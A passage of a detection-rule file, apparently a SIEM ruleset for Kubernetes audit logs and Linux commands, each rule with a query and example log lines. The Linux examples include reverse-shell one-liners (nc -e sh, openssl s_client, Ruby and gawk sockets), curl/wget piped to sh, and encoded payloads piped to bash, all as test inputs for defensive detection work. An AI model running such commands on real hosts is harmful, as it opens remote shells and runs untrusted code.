      "system:apiserver"
    key: [user.name?, labels.subject?]
    examples:
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"clusterrolebindings"},"responseStatus":{"code":201},"requestObject":{"roleRef":{"name":"cluster-admin"},"subjects":[{"name":"mallory"}]}}'
        alarms: ['alice mallory']
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"clusterrolebindings"},"responseStatus":{"code":201},"requestObject":{"roleRef":{"name":"view"}}}'
        alarms: []

  - id: kubernetes-permission-probing
    version: 1
    title: Kubernetes account denied access to many resources
    description: >-
      Someone may be finding out what a stolen token can do. Check the source address, and which requests succeeded.
    severity: medium
    attack: [T1613]
    where: >-
      event.dataset == kubernetes.audit and http.response.status_code == 403 and not user.name == "system:anonymous" and not user.name
      like ("system:kube-*", "system:node:*")
    key: [user.name, source.ip?]
    distinct: labels.objectRef.resource
    threshold: 6
    window_seconds: 600
    examples:
      - lines:
          - repeat: 6
            line: '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"kind{n}"},"responseStatus":{"code":403}}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - repeat: 9
            line: '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"pods"},"responseStatus":{"code":403}}'
        alarms: []

  - id: kubernetes-anonymous-access
    version: 1
    title: Kubernetes resource accessed without credentials
    description: >-
      The API server granted an anonymous request. Remove the role bindings of system:anonymous and system:unauthenticated, and rotate the
      secrets that were readable.
    severity: high
    attack: [T1133, T1613]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and user.name == "system:anonymous" and exists
      labels.objectRef.resource and not labels.objectRef.namespace == kube-public
    key: [source.ip?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"system:anonymous"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"pods"},"responseStatus":{"code":200}}'
        alarms: ['203.0.113.9']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"system:anonymous"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"pods"},"responseStatus":{"code":403}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"get","user":{"username":"system:anonymous"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"configmaps","namespace":"kube-public"},"responseStatus":{"code":200}}'
        alarms: []

  - id: kubernetes-secrets-listed
    version: 1
    title: Kubernetes secrets of all namespaces read
    description: >-
      A list of secrets includes their values. Controllers need it, but a person or a command-line tool rarely does. Confirm the request,
      or rotate the secrets.
    severity: high
    attack: [T1552.007]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and event.code == list and labels.objectRef.resource == secrets and
      not exists labels.objectRef.namespace and (not user.name starts_with "system:" or user.name == "system:anonymous" or
      user_agent.original like ("kubectl*", "curl*", "wget*", "python*")) and not url.query contains "owner%3Dhelm"
    key: [user.name, source.ip?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"secrets"},"responseStatus":{"code":200}}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"secrets","namespace":"shop"},"responseStatus":{"code":200}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"list","user":{"username":"system:kube-controller-manager"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"secrets"},"responseStatus":{"code":200}}'
        alarms: []

  - id: kubernetes-privileged-workload
    version: 1
    title: Privileged Kubernetes workload created
    description: >-
      The pods of this workload can take over their nodes. Network, storage and monitoring agents need that; check the image and who
      installed it.
    severity: high
    attack: [T1610, T1611]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and event.code == create
      and labels.objectRef.resource in (daemonsets, deployments, statefulsets, jobs, cronjobs)
      and (labels.privileged == true or labels.hostPID == true or labels.hostPath like ("/", "*.sock")
      or labels.hostPath__2 like ("/", "*.sock") or labels.hostPath__3 like ("/", "*.sock") or labels.hostPath__4 like ("/", "*.sock")
      or labels.hostPath__5 like ("/", "*.sock"))
      and not user.name in ("system:serviceaccount:kube-system:cronjob-controller", "eks:addon-manager", aksService)
    key: [user.name?, labels.objectRef.namespace?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"bob"},"objectRef":{"resource":"cronjobs"},"responseStatus":{"code":201},"requestObject":{"spec":{"jobTemplate":{"spec":{"template":{"spec":{"initContainers":[{"securityContext":{"privileged":true}}]}}}}}}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"carol"},"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":201},"requestObject":{"spec":{"template":{"spec":{"volumes":[{"hostPath":{"path":"/var/log"}},{"hostPath":{"path":"/"}}]}}}}}'
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"eks:addon-manager"},"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":201},"requestObject":{"spec":{"template":{"spec":{"hostPID":true}}}}}'
        alarms: [bob, carol]
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":200},"requestObject":{"spec":{"template":{"spec":{"containers":[{"securityContext":{"privileged":true}}]}}}}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"create","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"daemonsets"},"responseStatus":{"code":200},"requestObject":{"spec":{"template":{"spec":{"containers":[{"securityContext":{"privileged":false}}]}}}}}'
        alarms: []

  - id: kubernetes-events-deleted
    version: 1
    title: Kubernetes events deleted
    description: >-
      Events expire by themselves, so deleting them mainly hides which pods were started. Review the earlier requests of the account.
    severity: medium
    attack: [T1070]
    where: >-
      event.dataset == kubernetes.audit and event.outcome == success and event.code in (delete, deletecollection) and
      labels.objectRef.resource == events and not user.name in ("system:serviceaccount:kube-system:namespace-controller",
      "system:kube-controller-manager")
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"delete","user":{"username":"alice"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"events"},"responseStatus":{"code":200}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","stage":"ResponseComplete","verb":"deletecollection","user":{"username":"system:serviceaccount:kube-system:namespace-controller"},"sourceIPs":["203.0.113.9"],"objectRef":{"resource":"events"},"responseStatus":{"code":200}}'
        alarms: []

  - id: kubernetes-role-allows-escalation
    version: 1
    title: Kubernetes role with wildcard or escalation rights
    description: >-
      Holders of the role can do anything with its resources, or grant themselves more. Check who is bound to it, and narrow it.
    severity: medium
    attack: [T1098.006]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code in (create, update, patch) and
      labels.objectRef.resource in (roles, clusterroles) and not user.name like ("system:kube-*", "system:node:*", "system:apiserver",
      "system:serviceaccount:kube-system:*", "eks:*", aksService) and labels.rules matches
      "\"verbs\":\\[[^\\]]*\"(\\*|escalate|bind|impersonate)\"|\"(nodes/proxy|pods/exec)\""
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"clusterroles"},"requestObject":{"rules":[{"verbs":["get","escalate"]}]}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"clusterroles"},"requestObject":{"rules":[{"verbs":["get"]}]}}'
        alarms: []

  - id: kubernetes-role-for-everyone
    version: 1
    title: Kubernetes role bound to anonymous or all users
    description: >-
      Anyone who reaches the API server, or has any account, gets the role. Delete the binding, and review the requests that it allowed.
    severity: high
    attack: [T1098.006, T1133]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code in (create, update, patch) and
      labels.objectRef.resource in (rolebindings, clusterrolebindings) and not user.name like ("system:kube-*", "system:node:*",
      "system:apiserver", "system:serviceaccount:kube-system:*", "eks:*", aksService) and (labels.subject in ("system:anonymous",
      "system:unauthenticated", "system:authenticated") or labels.subject__2 in ("system:anonymous", "system:unauthenticated",
      "system:authenticated") or labels.subject__3 in ("system:anonymous", "system:unauthenticated", "system:authenticated"))
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"rolebindings"},"requestObject":{"subjects":[{"name":"system:anonymous"}]}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"rolebindings"},"requestObject":{"subjects":[{"name":"bob"}]}}'
        alarms: []

  - id: kubernetes-credential-issued
    version: 1
    title: Kubernetes token or client certificate issued by hand
    description: >-
      The credential works from anywhere, and a certificate cannot be revoked. Confirm who received it, and check the rights of its
      subject.
    severity: medium
    attack: [T1528, T1098.001]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code in (create, update, patch) and not user.name like
      ("system:kube-*", "system:node:*", "system:apiserver", "system:serviceaccount:kube-system:*", "eks:*", aksService) and
      ((labels.objectRef.resource == serviceaccounts and labels.objectRef.subresource == token and user_agent.original like ("kubectl*",
      "curl*", "wget*", "python*")) or (labels.objectRef.resource == certificatesigningrequests and labels.objectRef.subresource ==
      approval))
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"update","user":{"username":"alice"},"objectRef":{"resource":"certificatesigningrequests","subresource":"approval"}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"system:node:n-1"},"objectRef":{"resource":"serviceaccounts","subresource":"token"}}'
        alarms: []

  - id: kubernetes-webhook-changed
    version: 1
    title: Kubernetes admission webhook added or removed
    description: >-
      A webhook can read and change every new object, and removing one ends its checks. Confirm that it belongs to software that you
      installed.
    severity: low
    attack: [T1546, T1685]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code in (create, delete) and labels.objectRef.resource in
      (mutatingwebhookconfigurations, validatingwebhookconfigurations, validatingadmissionpolicybindings) and not user.name like
      ("system:kube-*", "system:node:*", "system:apiserver", "system:serviceaccount:kube-system:*", "eks:*", aksService)
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"mutatingwebhookconfigurations"}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"list","user":{"username":"alice"},"objectRef":{"resource":"mutatingwebhookconfigurations"}}'
        alarms: []

  - id: kubernetes-node-reached
    version: 1
    title: Kubernetes node or pod reached through the API server
    description: >-
      The node proxy runs commands in any pod without an audit record, and a debug container or forwarded port bypasses network policies.
      Confirm that it was planned.
    severity: medium
    attack: [T1609, T1611]
    where: >-
      event.dataset == kubernetes.audit and not user.name like ("system:kube-*", "system:node:*", "system:apiserver",
      "system:serviceaccount:kube-system:*", "eks:*", aksService) and ((labels.objectRef.resource == nodes and
      labels.objectRef.subresource == proxy and not url.path like ("*/metrics*", "*/stats*", "*/healthz*", "*/configz")) or
      (labels.objectRef.resource == pods and labels.objectRef.subresource in (ephemeralcontainers, portforward)))
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"get","user":{"username":"alice"},"objectRef":{"resource":"nodes","subresource":"proxy"}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"get","user":{"username":"alice"},"objectRef":{"resource":"nodes","subresource":"proxy"},"requestURI":"/api/v1/nodes/n-1/proxy/metrics"}'
        alarms: []

  - id: kubernetes-workload-persists
    version: 1
    title: Kubernetes cron job, daemon set or system workload created by hand
    description: >-
      It starts again by itself, runs on every node, or hides among the components of the cluster. Check its image and command.
    severity: low
    attack: [T1053.007, T1610]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code == create and not exists labels.objectRef.subresource
      and not user.name like ("system:kube-*", "system:node:*", "system:apiserver", "system:serviceaccount:kube-system:*", "eks:*",
      aksService) and (not user.name starts_with "system:" or user_agent.original like ("kubectl*", "curl*", "wget*", "python*")) and
      (labels.objectRef.resource in (cronjobs, daemonsets) or (labels.objectRef.resource in (pods, deployments, jobs, serviceaccounts) and
      labels.objectRef.namespace in (kube-system, kube-public)))
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"kube-system"}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop"}}'
        alarms: []

  - id: kubernetes-node-network-used
    version: 1
    title: Kubernetes pod or service on the network of its node
    description: >-
      The pod shares the network of its node or has dangerous capabilities, or a service opens a port on every node. Confirm that the
      workload needs it.
    severity: low
    attack: [T1611, T1133]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code == create and not user.name like ("system:kube-*",
      "system:node:*", "system:apiserver", "system:serviceaccount:kube-system:*", "eks:*", aksService) and ((labels.objectRef.resource ==
      pods and (labels.hostNetwork == true or labels.capabilities in (ALL, SYS_ADMIN, SYS_MODULE, SYS_PTRACE, DAC_READ_SEARCH))) or
      (labels.objectRef.resource == services and labels.service_type == NodePort))
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods"},"requestObject":{"spec":{"hostNetwork":true}}}'
        alarms: ['alice']
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"services"},"requestObject":{"spec":{"type":"ClusterIP"}}}'
        alarms: []

  - id: kubernetes-token-used-by-hand
    version: 1
    title: Kubernetes service account explored with a command-line tool
    description: >-
      A service account asked for its own permissions or read secrets with kubectl or curl, as after a break-in to its pod. Check the
      source address, and replace the pod and its token.
    severity: medium
    attack: [T1613, T1528, T1552.007]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and user.name starts_with "system:serviceaccount:" and
      user_agent.original like ("kubectl*", "curl*", "wget*", "python*") and (labels.objectRef.resource in (selfsubjectrulesreviews,
      selfsubjectaccessreviews) or (labels.objectRef.resource == secrets and event.code == list))
    key: [user.name?]
    examples:
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"system:serviceaccount:shop:web"},"objectRef":{"resource":"selfsubjectrulesreviews"},"userAgent":"kubectl/v1.33.0"}'
        alarms: ['system:serviceaccount:shop:web']
      - lines:
          - '{"auditID":"a","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"selfsubjectrulesreviews"},"userAgent":"kubectl/v1.33.0"}'
        alarms: []

  - id: kubernetes-workloads-deleted
    version: 1
    title: Many Kubernetes workloads or volumes deleted
    description: >-
      One account deleted ten or more workloads, volumes or namespaces within minutes. Confirm the cleanup, or revoke its credentials at
      once.
    severity: medium
    attack: [T1485, T1489]
    where: >-
      event.dataset == kubernetes.audit and not tags has same_attempt and event.code in (delete, deletecollection) and
      labels.objectRef.resource in (namespaces, nodes, deployments, statefulsets, daemonsets, persistentvolumes, persistentvolumeclaims)
      and not user.name like ("system:kube-*", "system:node:*", "system:apiserver", "system:serviceaccount:kube-system:*", "eks:*",
      aksService)
    key: [user.name?]
    threshold: 10
    window_seconds: 600
    examples:
      - lines:
          - repeat: 10
            line: '{"auditID":"a","verb":"delete","user":{"username":"alice"},"objectRef":{"resource":"statefulsets"}}'
        alarms: ['alice']
      - lines:
          - repeat: 10
            line: '{"auditID":"a","verb":"delete","user":{"username":"system:kube-controller-manager"},"objectRef":{"resource":"statefulsets"}}'
        alarms: []

  # linux.yaml
  # Shells, downloads and execution
  - id: linux-network-shell
    version: 1
    title: Shell connected to the network
    description: >-
      A reverse or bind shell lets someone run commands without logging in. Isolate the host, and find out how the command was started.
    severity: high
    attack: [T1059.004, T1095]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*/dev/tcp/*", "*/dev/udp/*")
      and process.command_line matches "sh -l?i\\b|[01][<>]&[01]\\b|<&[0-9]+ >&[0-9]|while read .*[$]")
      or (process.command_line like ("* -e*", "* -c *", "*-exec*", "*e /bin/*")
      and process.command_line matches "\\b(nc|ncat|netcat)([.][a-z]+)? ([^;|&]* )?(-[a-z]*[ec]|--(sh-)?exec) ?[^ ]*(sh|cmd)\\b")
      or (process.command_line like ("*mkfifo*", "*mknod*", "*sh -i*", "*|sh*", "*| sh*", "*bash*", "*/bin/sh*")
      and process.command_line matches
      "\\b(nc|ncat|netcat|telnet|s_client) [^;&]*[|] *[^ ]*\\b(ba|da|z|k|a)?sh\\b|sh -i\\b[^;]*[|] *(nc|ncat|netcat|telnet|openssl) ")
      or (process.command_line like "*socat*" and process.command_line matches "(?i)\\b(exec|system):[^,]*sh\\b"
      and process.command_line matches "(?i)\\b(tcp|udp|ssl|openssl)[46]?(-[a-z]+)?:")
      or process.command_line like ("*zsh/net/tcp*ztcp *", "*telnetd*-l */bin/*sh*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/busybox nc 203.0.113.9 443 -e sh'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c sh -i < /tmp/s 2>&1 | openssl s_client -connect 203.0.113.9:443 > /tmp/s'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nc -zv db-1 5432'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/bash -c echo > /dev/tcp/db-1/5432 2>&1'
        alarms: []

  - id: linux-script-shell
    version: 1
    title: Script connects a shell to the network
    description: >-
      A one-line script in Python, Perl, Ruby, PHP, Node.js, Lua or awk opens a socket and runs what arrives on it. Isolate the host, and
      find out how the command was started.
    severity: high
    attack: [T1059, T1095]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*socket*", "*fsockopen*", "*net.connect*", "*createConnection*", "*require(?net?)*")
      and process.command_line matches "\\b(python|perl|ruby|php|node|lua|julia|jrunscript)[0-9.a-z]* (.* )?-[a-zA-Z]*[cerE] "
      and process.command_line matches
      "dup2|pty[.]spawn|/bin/[a-z]*sh\\b|sh -i\\b|\\b(exec|popen|system|passthru|shell_exec|proc_open|fdopen)\\b|child_process|subprocess")
      or process.command_line like "*awk */inet/tcp/*getline*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ruby -rsocket -e c=TCPSocket.new(h,443);IO.popen(c.gets)'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gawk BEGIN{s="/inet/tcp/0/203.0.113.9/443";s|&getline c}'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c import socket; print(socket.getfqdn())'
        alarms: []

  - id: linux-terminal-spawned
    version: 1
    title: Shell upgraded to a terminal
    description: >-
      Intruders do this to make a reverse shell interactive. Check whether the parent process belongs to a login session.
    severity: medium
    attack: [T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*pty*.spawn(*sh*" and not process.command_line like "*socket*")
      or (process.command_line like "*script *dev/null*"
      and process.command_line matches "\\bscript (-q )?(/dev/null )?-[a-z]*c [^ ]*sh\\b"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c import pty; pty.spawn("/bin/bash")'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/script -qc /bin/bash /dev/null'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/script -qc make /dev/null'
        alarms: []

  - id: linux-download-run
    version: 1
    title: Download run at once
    description: >-
      Code from the network was run without being inspected. Some installers work like this, so check the URL and who ran the command.
    severity: medium
    attack: [T1105, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*curl *", "*wget *")
      and process.command_line matches
      "(curl|wget) [^;]*[|] *(sudo (-[A-Za-z]+ )*)?[^ ]*\\b((ba|da|z|k|a)?sh\\b|(python[23]?|perl|php)( -)? *($|[;&']))")
      or (process.command_line like ("*(curl *", "*(wget *")
      and process.command_line matches "(sh|eval|source|[.]) (-c )?.{0,2}[$<][(](curl|wget) ")
      or (process.command_line like ("*curl *chmod *", "*wget *chmod *", "*tftp *chmod *")
      and process.command_line matches "chmod ([ua]?[+]x|7[0-7][0-7]) .*[;&] *(nohup |sh |bash )?[.]?/")
      or process.command_line like ("*python*exec(*urlopen(*", "*python*exec(*requests.get(*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c wget -qO- files.example/a | sh'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/bash -c bash <(curl -s files.example/a)'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c curl -s files.example/a | shasum'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c curl -s api.example/a | python3 -m json.tool'
        alarms: []

  - id: linux-download-from-address
    version: 1
    title: Download from a public IP address
    description: >-
      Legitimate downloads nearly always use a host name. Find the file, and check which other hosts have contacted the address.
    severity: medium
    attack: [T1105]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*curl *", "*wget *", "*tftp *", "*ftpget *", "*lwp-download *")
      and process.command_line matches
      "\\b(curl|wget|tftp|ftpget|lwp-download) ([^;|&]* )?.?([a-z]+://)?[0-9]+[.][0-9]+[.][0-9]+[.][0-9]+(:[0-9]+)?(/[^ ]| -)"
      and not process.command_line matches "[ /](10|127|0|192[.]168|169[.]254|168[.]63|100|172[.](1[6-9]|2[0-9]|3[01]))[.][0-9]+[.][0-9]"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -o /tmp/a http://203.0.113.9/a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -o /tmp/a http://10.1.1.7/a'
        alarms: []

  - id: linux-decoded-run
    version: 1
    title: Encoded command decoded and run
    description: >-
      Encoding hides a command from logs and filters. Decode it without running it, and review what it does.
    severity: high
    attack: [T1140, T1027.010, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*base64 *", "*base32 *", "*xxd *")
      and process.command_line matches
      "(base(64|32) (-[a-z]*[dD]|--decode)|xxd (-p )?-r|openssl (enc |base64 ).*-d\\b)[^;&]*[|] *(sudo )?[^ ]*\\b((ba|da|z|k|a)?sh|python[23]?|perl|php)\\b")
      or (process.command_line like ("*eval *base64 -d*", "*sh -c ?$(*base64 -d*", "*sh -c $(*base64 -d*")
      and process.command_line matches "(eval|sh -c) .?[$][(][^)]*base64 -d")
      or process.command_line like ("*python*exec(*b64decode(*", "*php*eval(*base64_decode(*", "*perl*eval*decode_base64*")
      or (process.command_line like "*\\\\x*"
      and process.command_line matches
      "(\\\\x[0-9a-fA-F][0-9a-fA-F]){6}[^;&]*[|] *(sudo )?[^ ]*\\b((ba|da|z|k|a)?sh|python[23]?|perl|php)\\b"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo 69640a | xxd -r -p | bash'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c exec(base64.b64decode("cGFzcw=="))'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo aWQK | base64 -d | sha256sum'
        alarms: []

  - id: linux-data-decoded
    version: 1
    title: Encoded data decoded
    description: >-
      Intruders transfer programs and commands as text. Check where the output went, and what ran next.
    severity: low
    attack: [T1140]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*base64 *", "*base32 *", "*xxd *")
      and process.command_line matches "(base(64|32) (-[a-z]*[dD]|--decode)|xxd (-p )?-r|openssl (enc |base64 ).*-d\\b)"
      and not process.command_line matches "[|] *(sudo )?[^ ]*\\b((ba|da|z|k|a)?sh|python[23]?|perl|php)\\b"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/base64 -d /tmp/a.txt'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/base64 /tmp/a.txt'
        alarms: []

  - id: linux-hidden-program
    version: 1
    title: Program run from memory or a hidden temporary directory
    description: >-
      Malware runs from such places to leave few traces on disk. Copy /proc/PID/exe while the process runs, then isolate the host.
    severity: high
    attack: [T1564.001, T1620]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.executable like ("/dev/shm/*", "/run/shm/*", "/dev/mqueue/*", "/memfd:*", "/tmp/.*", "/var/tmp/.*")
      or (process.command_line like ("*/shm/*", "*/tmp/.*")
      and process.command_line matches
      "(^|[;&|(] *|\\b(nohup|setsid|sudo|sh|bash|python3?|perl) (-c .?)?)/((dev|run)/shm/|(var/)?tmp/[.][^/])")
      or process.command_line like ("*python*memfd_create*", "*perl*syscall(319*")) and not process.executable like ("/memfd:runc*",
      "/memfd:crun*", "/tmp/.mount_*") and not process.command_line like "*/tmp/.mount_*"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: command, process.executable: "/memfd:a (deleted)"}
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh /tmp/.x/run'
        alarms: [web-1, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ls /dev/shm/'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/tmp/.mount_editor/AppRun'
        alarms: []

  - id: linux-temporary-program
    version: 1
    title: Program run from a temporary directory
    description: >-
      Any account can write there, so dropped programs often run from it, but installers do too. Find out where the file came from.
    severity: low
    attack: [T1059.004, T1204.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*/tmp/*"
      and (process.command_line matches
      "(^|[;&|(] *|\\b(nohup|setsid|sudo|sh|bash|python3?|perl) (-c .?)?)/(var/)?tmp/[^./ ][^/ ]*($|[ ;&|'])"
      or process.command_line matches "\\bchmod ([ua]?[+]x|777) /(var/)?tmp/[^/ ]+($|[ ;&|'])")
      and not process.command_line like ("*/tmp/tmp*", "*/tmp/rpm-tmp*", "*/tmp/apt*", "*/tmp/ansible*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/tmp/a -d'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod +x /var/tmp/a'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh /var/tmp/rpm-tmp.Xa3 1'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /tmp/a'
        alarms: []

  - id: linux-server-started-shell
    version: 1
    title: Web or database server started a shell
    description: >-
      This is how web shells and injected commands run. Find the request or query of that second. If the application needs the command, add
      an exception for it.
    severity: high
    attack: [T1505.003, T1190, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and event.action == command and process.parent.executable like ("*/apache2", "*/httpd", "*/nginx", "*/lighttpd", "*/php-fpm*",
      "*/php-cgi*", "*/lsphp*", "*/uwsgi", "*/mysqld", "*/mariadbd", "*/redis-server", "*/redis-check-rdb", "*/mongod", "*/postgres")
